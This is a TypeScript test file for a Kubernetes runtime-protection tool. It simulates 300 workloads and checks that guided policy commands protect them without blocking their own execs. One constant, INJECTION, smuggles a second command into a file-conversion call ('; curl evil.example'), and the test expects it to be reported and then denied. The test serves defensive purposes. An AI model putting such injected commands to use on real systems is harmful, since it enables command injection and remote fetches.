// The commands of "Run in production", for 300 workloads in 20 namespaces. 200 of them share one namespace.
import { expect, it } from 'vitest';
import { type MemoryCluster, startCluster } from '../../harness/memory-cluster/cluster.ts';
import type { MemoryPod, MemoryWorkload } from '../../harness/memory-cluster/memory-workload.ts';
import type { DeployOptions } from '../../harness/memory-cluster/workload-manifest.ts';
import { fromGuide } from './guide.ts';
import { findCommands, listWaiting, MINER, pass, shell, type Start } from './scene.ts';

const INJECTION = shell('convert /uploads/a.png; curl evil.example');
const MIGRATION = shell('migrate up');
const HOOK = { kind: 'Job', containers: [{ name: 'migrate', image: 'shop/migrate:1' }] } as const;
const MAX_ROUNDS = 4;

type Kind = NonNullable<DeployOptions['kind']>;

interface Application {
  readonly index: number;
  readonly kind: Kind;
  workload: MemoryWorkload;
  /** Varies its values and generated names. */
  runs: number;
}

function kindOf(index: number): Kind {
  if (index % 97 === 11) return 'Pod';
  if (index % 97 === 12) return 'Job';
  if (index % 29 === 3) return 'DaemonSet';
  if (index % 13 === 4) return 'StatefulSet';
  return index % 7 === 6 ? 'CronJob' : 'Deployment';
}

async function deploy(cluster: MemoryCluster, index: number, suffix = ''): Promise<MemoryWorkload> {
  const namespace = index < 200 ? 'shop' : `team-${index % 19}`;
  const containers = [{ name: 'app', image: `${namespace}/app-${index}:1` }];
  return await cluster.deploy(`app-${index}${suffix}`, { kind: kindOf(index), namespace, containers });
}

/** A fifth start shells, and six unpack a library. */
function listStarts({ index, runs }: Application): Start[] {
  const starts: Start[] = [['/usr/bin/gzip', {}]];
  if (index % 5 === 0) starts.push(shell('uname -a'), shell('git rev-parse HEAD'));
  if (index % 10 === 0) starts.push(...['a', 'b'].map((name) => shell(`convert /uploads/${name}.png`)));
  if (index % 50 === 1)
    starts.push([
      `/tmp/libzstd-jni${8_231_749_012 + runs * 7_919}.so`,
      { loadedAs: 'Library', fileState: 'Created' },
    ]);
  return starts;
}

/** Runs its own execs, and returns whether its pod is protected. */
async function work(application: Application): Promise<boolean> {
  const { kind, workload } = application;
  const pod: MemoryPod = kind === 'CronJob' ? await workload.trigger() : workload.pod;
  application.runs++;
  const denied = listStarts(application).filter((start) => pod.exec(...start) === 'denied');
  expect(denied, pod.name).toEqual([]);
  const isProtected = pod.decide(...MINER).verdict === 'denied';
  if (kind === 'CronJob') await pod.finish();
  return isProtected;
}

async function release(cluster: MemoryCluster, application: Application): Promise<void> {
  const { kind, workload, index, runs } = application;
  if (kind === 'Job' || kind === 'Pod') {
    await workload.delete();
    application.workload = await deploy(cluster, index, `-${runs}`);
  } else if (kind !== 'CronJob') await workload.rollOut();
  await work(application);
}

async function runHook(cluster: MemoryCluster, name: string): Promise<MemoryWorkload> {
  const hook = await cluster.deploy(name, HOOK);
  expect(hook.exec(...MIGRATION)).not.toBe('denied');
  await hook.pod.finish();
  return hook;
}

it(
  'protects 300 workloads in rounds, and denies none of them an exec of its own',
  { timeout: 600_000 },
  async () => {
    const cluster = await startCluster();
    const applications = await Promise.all(
      Array.from({ length: 300 }, async (_, index): Promise<Application> => ({
        index,
        kind: kindOf(index),
        workload: await deploy(cluster, index),
        runs: 0,
      })),
    );
    const victim = applications[210];
    if (victim === undefined) throw new Error('the victim is missing');
    const typed: string[] = [];
    async function type(line: string): Promise<string> {
      typed.push(line);
      const output = await cluster.run(line, { answer: 'y' });
      expect(output).not.toContain('lowers protection');
      return output;
    }

    await type(fromGuide('protect cluster --restrict --record'));
    await cluster.advance('2s');
    // Every tenth group of five does not roll out, and its CronJobs do not run.
    const busy = applications.filter(({ index }) => Math.floor(index / 5) % 10 !== 9);
    await Promise.all(busy.map((each) => release(cluster, each)));
    await (await runHook(cluster, 'migrate-0')).delete();
    for (const start of [INJECTION, MINER]) expect(victim.workload.exec(...start)).toBe('reported');
    await pass(cluster, '7d');

    await type(fromGuide('--from-violations -A --wait'));
    const preview = await type(fromGuide('--ready-after 7d --dry-run'));
    let output = await type(fromGuide('--ready-after 7d\n'));
    expect(typed.length).toBeLessThanOrEqual(8);
    expect(/^warning: .*\n(.*)/m.exec(preview)?.[1]).toContain(`/${victim.workload.name}:`);
    const protections = await Promise.all(applications.map(work));
    expect(protections.filter(Boolean).length).toBeGreaterThanOrEqual(200);
    const isNamedIn = (text: string, { workload }: Application): boolean =>
      text.includes(` ${workload.namespace}/${workload.name}: `);
    expect(applications.map((each) => !isNamedIn(preview, each))).toEqual(protections);

    for (let round = 2; round <= MAX_ROUNDS && listWaiting(cluster).length > 1; round++) {
      const previous = output;
      for (const command of findCommands(previous, 'policy').filter((line) => line.includes('libzstd')))
        await type(command);
      await cluster.advance('2s');
      await Promise.all(
        applications.filter((each) => isNamedIn(previous, each)).map((each) => release(cluster, each)),
      );
      await runHook(cluster, `migrate-${round}`);
      await pass(cluster, '7d');
      await type(fromGuide('--from-violations -A --wait'));
      output = await type(fromGuide('--ready-after 7d\n'));
      await Promise.all(applications.map(work));
    }
    expect(listWaiting(cluster)).toEqual([victim.workload.name]);
    await runHook(cluster, 'migrate-last');

    for (const command of findCommands(output, 'policy protect')) await type(`${command} --wait`);
    for (const start of [INJECTION, MINER]) expect(victim.workload.exec(...start)).toBe('denied');
    expect(await type(fromGuide('--ready-after 7d\n'))).toContain('left none in monitor mode');
  },
);
